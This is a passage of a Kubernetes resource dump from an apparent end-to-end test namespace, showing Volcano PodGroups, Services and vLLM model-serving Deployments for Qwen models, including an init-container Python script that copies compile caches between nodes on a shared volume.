    gangway.dev/source-hash: 734ed4e3031cbf6affb2700f31b00fb8
  creationTimestamp: "2027-01-01T17:38:01Z"
  labels:
    modelserving.volcano.sh/name: sglang-pair
    modelserving.volcano.sh/revision: 789c7745b8
  name: sglang-pair-789c7745b8
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 0d7adc44-9b70-4856-b8a2-9bfe4ce79080
  uid: 7f5396f0-6787-487c-8de9-9317a6c1ead4
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - Qwen/Qwen3-0.6B
          - --served-model-name=qwen
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          - --kv-transfer-config={"kv_connector":"NixlConnector","kv_role":"kv_producer"}
          command:
          - vllm
          - serve
          env:
          - name: VLLM_NIXL_SIDE_CHANNEL_HOST
            valueFrom:
              fieldRef:
                fieldPath: status.podIP
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "0"
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: prefill
  - entryTemplate:
      spec:
        containers:
        - args:
          - Qwen/Qwen3-0.6B
          - --served-model-name=qwen
          - --enable-auto-tool-choice
          - --tool-call-parser=hermes
          - --reasoning-parser=qwen3
          - --port=8000
          - --enable-prompt-tokens-details
          - --shutdown-timeout=120
          - --kv-transfer-config={"kv_connector":"NixlConnector","kv_role":"kv_consumer"}
          command:
          - vllm
          - serve
          env:
          - name: VLLM_NIXL_SIDE_CHANNEL_HOST
            valueFrom:
              fieldRef:
                fieldPath: status.podIP
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "0"
          startupProbe:
            failureThreshold: 180
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        terminationGracePeriodSeconds: 130
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: decode
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: prefill
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: decode
    route:
      decodeRole: decode
      prefillRole: prefill
      protocol: vLLM
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"decode":1,"prefill":1}'
    gangway.dev/source-hash: 3c321d17241243b821ce33c5470dc9aa
  creationTimestamp: "2027-01-01T17:38:00Z"
  labels:
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/revision: 86d668c7d6
  name: vllm-pair-86d668c7d6
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 71f17fd4-15e7-4160-94cc-b4fba9664480
  uid: c2b64161-349c-4de6-b67f-91c7b7c33e02
revision: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: canary
  creationTimestamp: "2027-01-01T17:38:05Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: canary-0
    modelserving.volcano.sh/group-name: canary-0
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 55cd5d8bb6
  name: canary-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: f2045ae2-b64b-4142-a848-6723ae943bb0
  uid: d6cea420-ca6a-4693-9dc0-9333f46fd5aa
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: canary
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:38:06Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 1517bbb5-bf6a-45ed-9962-fb9613f6921d
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: canary
  creationTimestamp: "2027-01-01T17:38:08Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: canary-1
    modelserving.volcano.sh/group-name: canary-1
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 788d9bf9d9
  name: canary-1
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: f2045ae2-b64b-4142-a848-6723ae943bb0
  uid: 3f86cc3b-e719-45dd-84fe-65dd8625a2f2
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: canary
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:38:09Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: c9489034-2231-445a-bfe4-a1a6cde26b0b
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: downloading
  creationTimestamp: "2027-01-01T17:38:09Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: downloading-0
    modelserving.volcano.sh/group-name: downloading-0
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/revision: 544fcd88c8
  name: downloading-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: downloading
    uid: 1db49343-d272-4895-8af7-5858d99bd9eb
  uid: e820da1f-ff39-4766-b255-c7cdc2a218e7
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: downloading
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:38:10Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: ec5702a6-daa7-478f-8168-fb2d66edc9c4
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: sglang-pair
  creationTimestamp: "2027-01-01T17:38:01Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: sglang-pair-0
    modelserving.volcano.sh/group-name: sglang-pair-0
    modelserving.volcano.sh/name: sglang-pair
    modelserving.volcano.sh/revision: 789c7745b8
  name: sglang-pair-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 0d7adc44-9b70-4856-b8a2-9bfe4ce79080
  uid: 800bf849-ca0b-4140-b28d-5fd60cbc1727
spec:
  minMember: 2
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: sglang-pair
        modelserving.volcano.sh/role: prefill
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: prefill
    subGroupSize: 1
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: sglang-pair
        modelserving.volcano.sh/role: decode
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: decode
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:38:02Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 09348d06-67e7-4ea7-ae1f-28f5cac456a3
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: vllm-pair
  creationTimestamp: "2027-01-01T17:38:00Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: vllm-pair-0
    modelserving.volcano.sh/group-name: vllm-pair-0
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/revision: 86d668c7d6
  name: vllm-pair-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 71f17fd4-15e7-4160-94cc-b4fba9664480
  uid: 78ffa2eb-4cbb-4d89-87b8-4f36cce25f36
spec:
  minMember: 2
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: vllm-pair
        modelserving.volcano.sh/role: prefill
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: prefill
    subGroupSize: 1
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: vllm-pair
        modelserving.volcano.sh/role: decode
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: decode
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-01T17:38:01Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 824044b5-07a3-4af2-b2dc-4e0124798615
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:38:02Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: canary-0
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: canary-0-server-0-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: f2045ae2-b64b-4142-a848-6723ae943bb0
  uid: ca494d51-1dc3-4b77-ae0d-fb2a60058635
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: canary-0
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:38:02Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: canary-1
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: canary-1-server-0-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: f2045ae2-b64b-4142-a848-6723ae943bb0
  uid: 3af34c70-be1e-497d-a06d-5c8411d29b53
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: canary-1
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:38:09Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: downloading-0
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: downloading-0-server-0-0
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: downloading
    uid: 1db49343-d272-4895-8af7-5858d99bd9eb
  uid: cb0bc3f4-1f96-4c0e-b779-834c68d7493b
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: downloading-0
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:38:11Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/vllmservice: included
  name: included
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: aiinfra.example.com/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: VLLMService
    name: included
    uid: 0cc61492-33fc-45c2-9584-ec6131670484
  uid: d061c492-6bd8-475e-ba2b-133346827e54
spec:
  clusterIP: 10.96.179.54
  clusterIPs:
  - 10.96.179.54
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/vllmservice: included
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:38:01Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: sglang-pair
  name: sglang-pair
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 0d7adc44-9b70-4856-b8a2-9bfe4ce79080
  uid: 85128f1e-af9f-4b1e-a33f-1fd40b58f391
spec:
  clusterIP: 10.96.185.156
  clusterIPs:
  - 10.96.185.156
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 30000
    protocol: TCP
    targetPort: 30000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: sglang-pair
    modelserving.volcano.sh/role: decode
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-01T17:38:00Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: vllm-pair
  name: vllm-pair
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 71f17fd4-15e7-4160-94cc-b4fba9664480
  uid: ef914920-68bb-4924-a8d2-af1f1d66887d
spec:
  clusterIP: 10.96.146.177
  clusterIPs:
  - 10.96.146.177
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/role: decode
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: apps/v1
kind: Deployment
metadata:
  annotations:
    deployment.kubernetes.io/revision: "1"
    gangway.dev/pod-defaults: "7"
    gangway.dev/weights: 344e4b06dc0eba60/1111111111111111111111111111111111111111
    gangway.dev/weights-format: HuggingFace/
  creationTimestamp: "2027-01-01T17:38:11Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/vllmservice: included
  name: included
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: aiinfra.example.com/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: VLLMService
    name: included
    uid: 0cc61492-33fc-45c2-9584-ec6131670484
  uid: de95fdaf-9e8e-4497-a32b-b6f291828aad
spec:
  progressDeadlineSeconds: 2400
  replicas: 1
  revisionHistoryLimit: 10
  selector:
    matchLabels:
      gangway.dev/vllmservice: included
  strategy:
    rollingUpdate:
      maxSurge: 0
      maxUnavailable: 1
    type: RollingUpdate
  template:
    metadata:
      labels:
        gangway.dev/vllmservice: included
    spec:
      containers:
      - args:
        - /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111-e662ca6cfd37
        - --served-model-name
        - qwen
        - --port
        - "8000"
        - --enable-prompt-tokens-details
        - --dtype
        - auto
        - --max-model-len
        - "4096"
        - --max-num-seqs
        - "8"
        - --shutdown-timeout
        - "120"
        env:
        - name: GANGWAY_NODE_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: spec.nodeName
        - name: MODEL_PATH
          value: /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111-e662ca6cfd37
        - name: HF_HUB_OFFLINE
          value: "1"
        - name: HF_MODULES_CACHE
          value: /gangway/scratch/modules
        - name: VLLM_CACHE_ROOT
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/vllm
        - name: SGLANG_DG_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
        - name: TORCHINDUCTOR_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/inductor
        - name: TRITON_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/triton
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        lifecycle:
          preStop:
            sleep:
              seconds: 5
        name: vllm
        ports:
        - containerPort: 8000
          name: http
          protocol: TCP
        readinessProbe:
          failureThreshold: 3
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 10
          successThreshold: 1
          timeoutSeconds: 5
        resources: {}
        startupProbe:
          failureThreshold: 180
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 10
          successThreshold: 1
          timeoutSeconds: 5
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/volume
          name: gangway-weights
          readOnly: true
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
        - mountPath: /gangway/scratch
          name: gangway-scratch
        - mountPath: /dev/shm
          name: dshm
      dnsPolicy: ClusterFirst
      enableServiceLinks: false
      initContainers:
      - command:
        - python3
        - -c
        - |-
          import sys, traceback
          try:
              exec(sys.argv.pop(1), {"__name__": "__main__"})
          except Exception:
              traceback.print_exc()
        - |
          """Fills the compile cache of a node with what other nodes have compiled. It only reads their folders.

          The arguments are the folder of the model's caches and the name of the node. The kubelet expands variables in this
          text, so it has no dollar sign.
          """

          import os
          import shutil
          import sys
          import tempfile
          from contextlib import suppress
          from fnmatch import fnmatch
          from pathlib import Path

          # Each node has taken what those before it had, so the latest few have nearly everything.
          SOURCES = 4
          # Larger files are binaries, which are never changed in place. Hard links keep them from filling the volume.
          LARGE_BYTES = 1 << 20
          NOT_COPIED = ("nodes", ".*", "tmp", "tmp.*", "*.tmp", "lock", "locks", "*.lock")


          def entries(folder: Path) -> list[Path]:
              return [path for path in folder.iterdir() if not any(fnmatch(path.name, pattern) for pattern in NOT_COPIED)]


          def state(path: Path) -> object:
              if path.is_dir():
                  return {entry.name: state(entry) for entry in entries(path)}
              status = path.stat()
              return status.st_size, status.st_mtime_ns


          class Seed:
              def __init__(self, source: Path, own: Path) -> None:
                  self.old_prefix, self.new_prefix = bytes(source) + b"/", bytes(own) + b"/"
                  self.own = own

              def add_missing(self, source: Path, target: Path) -> None:
                  for entry in entries(source):
                      # Its node may remove an entry meanwhile, and another Pod of this node may add it.
                      with suppress(OSError):
                          if not (target / entry.name).exists():
                              self.add(entry, target / entry.name)
                          elif entry.is_dir():
                              self.add_missing(entry, target / entry.name)

              def add(self, source: Path, target: Path) -> None:
                  """An engine must see all of a kernel or nothing, so this leaves out what changes while it is copied."""
                  with tempfile.TemporaryDirectory(prefix=".", dir=self.own) as scratch:
                      before = state(source)
                      self.copy(source, Path(scratch, "copy"))
                      if state(source) == before:
                          Path(scratch, "copy").rename(target)

              def copy(self, source: Path, target: Path) -> None:
                  if source.is_dir():
                      target.mkdir()
                      for entry in entries(source):
                          self.copy(entry, target / entry.name)
                  elif source.suffix in (".json", ".py"):
                      # Triton and vLLM list their files with whole paths.
                      target.write_bytes(source.read_bytes().replace(self.old_prefix, self.new_prefix))
                  elif source.stat().st_size < LARGE_BYTES:
                      shutil.copy(source, target)
                  else:
                      try:
                          os.link(source, target)
                      except OSError:
                          shutil.copy(source, target)


          def seeded_at(node: Path) -> float:
              try:
                  return (node / ".seeded").stat().st_mtime
              except OSError:
                  return 0


          def main() -> None:
              caches = Path(sys.argv[1])
              own = caches / "nodes" / sys.argv[2]
              own.mkdir(parents=True, exist_ok=True)
              others = sorted((node for node in own.parent.iterdir() if node != own), key=seeded_at, reverse=True)
              # Pods of Gangway 0.4.0 compile to the folder of the model itself.
              for source in [*others[:SOURCES], caches]:
                  with suppress(OSError):
                      Seed(source, own).add_missing(source, own)
              (own / ".seeded").touch()


          if __name__ == "__main__":
              main()
        - /gangway/caches/Qwen--Qwen3-8B
        - $(GANGWAY_NODE_NAME)
        env:
        - name: GANGWAY_NODE_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: spec.nodeName
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        name: gangway-caches
        resources: {}
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
      restartPolicy: Always
      schedulerName: default-scheduler
      securityContext: {}
      terminationGracePeriodSeconds: 135
      volumes:
      - name: gangway-weights
        persistentVolumeClaim:
          claimName: models
      - emptyDir: {}
        name: gangway-scratch
      - emptyDir:
          medium: Memory
        name: dshm
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-01T17:38:11Z"
    lastUpdateTime: "2027-01-01T17:38:11Z"
    message: Deployment has minimum availability.
    reason: MinimumReplicasAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-01T17:38:11Z"
    lastUpdateTime: "2027-01-01T17:38:12Z"
    message: ReplicaSet "included-696f77cb5" has successfully progressed.
    reason: NewReplicaSetAvailable
    status: "True"
    type: Progressing
  observedGeneration: 1
  readyReplicas: 1
  replicas: 1
  updatedReplicas: 1
---
apiVersion: apps/v1
kind: ReplicaSet
metadata:
  annotations:
    deployment.kubernetes.io/desired-replicas: "1"
    deployment.kubernetes.io/max-replicas: "1"
    deployment.kubernetes.io/revision: "1"
    gangway.dev/pod-defaults: "7"
    gangway.dev/weights: 344e4b06dc0eba60/1111111111111111111111111111111111111111
    gangway.dev/weights-format: HuggingFace/
  creationTimestamp: "2027-01-01T17:38:11Z"
  generation: 1
  labels:
    gangway.dev/vllmservice: included
    pod-template-hash: 696f77cb5
  name: included-696f77cb5
  namespace: e2e-hmrnh
  ownerReferences:
  - apiVersion: apps/v1
    blockOwnerDeletion: true
    controller: true
    kind: Deployment
    name: included
    uid: de95fdaf-9e8e-4497-a32b-b6f291828aad
  uid: 00bcc00e-c285-4aec-a50e-bf467df0b233
spec:
  replicas: 1
  selector:
    matchLabels:
      gangway.dev/vllmservice: included
      pod-template-hash: 696f77cb5
  template:
    metadata:
      labels:
        gangway.dev/vllmservice: included
        pod-template-hash: 696f77cb5
    spec:
      containers:
      - args:
        - /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111-e662ca6cfd37
        - --served-model-name
        - qwen
        - --port
        - "8000"
        - --enable-prompt-tokens-details
        - --dtype
        - auto
        - --max-model-len
        - "4096"
        - --max-num-seqs
        - "8"
        - --shutdown-timeout
        - "120"
        env:
        - name: GANGWAY_NODE_NAME
          valueFrom:
            fieldRef:
              apiVersion: v1
              fieldPath: spec.nodeName
        - name: MODEL_PATH
          value: /gangway/volume/weights/Qwen--Qwen3-8B/1111111111111111111111111111111111111111-e662ca6cfd37
        - name: HF_HUB_OFFLINE
          value: "1"
        - name: HF_MODULES_CACHE
          value: /gangway/scratch/modules
        - name: VLLM_CACHE_ROOT
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/vllm
        - name: SGLANG_DG_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/deep_gemm
        - name: TORCHINDUCTOR_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/inductor
        - name: TRITON_CACHE_DIR
          value: /gangway/caches/Qwen--Qwen3-8B/nodes/$(GANGWAY_NODE_NAME)/triton
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        lifecycle:
          preStop:
            sleep:
              seconds: 5
        name: vllm
        ports:
        - containerPort: 8000
          name: http
          protocol: TCP
        readinessProbe:
          failureThreshold: 3
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 10
          successThreshold: 1
          timeoutSeconds: 5
        resources: {}
        startupProbe:
          failureThreshold: 180
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 10
          successThreshold: 1
          timeoutSeconds: 5
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/volume
          name: gangway-weights
          readOnly: true
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
        - mountPath: /gangway/scratch
          name: gangway-scratch
        - mountPath: /dev/shm
          name: dshm
      dnsPolicy: ClusterFirst
      enableServiceLinks: false
      initContainers:
      - command:
        - python3
        - -c
        - |-
          import sys, traceback
          try:
              exec(sys.argv.pop(1), {"__name__": "__main__"})
          except Exception:
              traceback.print_exc()
        - |
          """Fills the compile cache of a node with what other nodes have compiled. It only reads their folders.

          The arguments are the folder of the model's caches and the name of the node. The kubelet expands variables in this
          text, so it has no dollar sign.
          """

          import os
          import shutil
          import sys
          import tempfile
          from contextlib import suppress
          from fnmatch import fnmatch
          from pathlib import Path

          # Each node has taken what those before it had, so the latest few have nearly everything.
          SOURCES = 4
          # Larger files are binaries, which are never changed in place. Hard links keep them from filling the volume.
          LARGE_BYTES = 1 << 20
          NOT_COPIED = ("nodes", ".*", "tmp", "tmp.*", "*.tmp", "lock", "locks", "*.lock")


          def entries(folder: Path) -> list[Path]:
              return [path for path in folder.iterdir() if not any(fnmatch(path.name, pattern) for pattern in NOT_COPIED)]


          def state(path: Path) -> object:
              if path.is_dir():
                  return {entry.name: state(entry) for entry in entries(path)}
              status = path.stat()
              return status.st_size, status.st_mtime_ns


          class Seed:
              def __init__(self, source: Path, own: Path) -> None:
                  self.old_prefix, self.new_prefix = bytes(source) + b"/", bytes(own) + b"/"
                  self.own = own

              def add_missing(self, source: Path, target: Path) -> None:
                  for entry in entries(source):
                      # Its node may remove an entry meanwhile, and another Pod of this node may add it.
                      with suppress(OSError):
                          if not (target / entry.name).exists():
                              self.add(entry, target / entry.name)
                          elif entry.is_dir():
                              self.add_missing(entry, target / entry.name)

              def add(self, source: Path, target: Path) -> None:
                  """An engine must see all of a kernel or nothing, so this leaves out what changes while it is copied."""
                  with tempfile.TemporaryDirectory(prefix=".", dir=self.own) as scratch:
                      before = state(source)
                      self.copy(source, Path(scratch, "copy"))
                      if state(source) == before:
                          Path(scratch, "copy").rename(target)

              def copy(self, source: Path, target: Path) -> None:
                  if source.is_dir():
                      target.mkdir()
                      for entry in entries(source):
                          self.copy(entry, target / entry.name)
                  elif source.suffix in (".json", ".py"):
                      # Triton and vLLM list their files with whole paths.
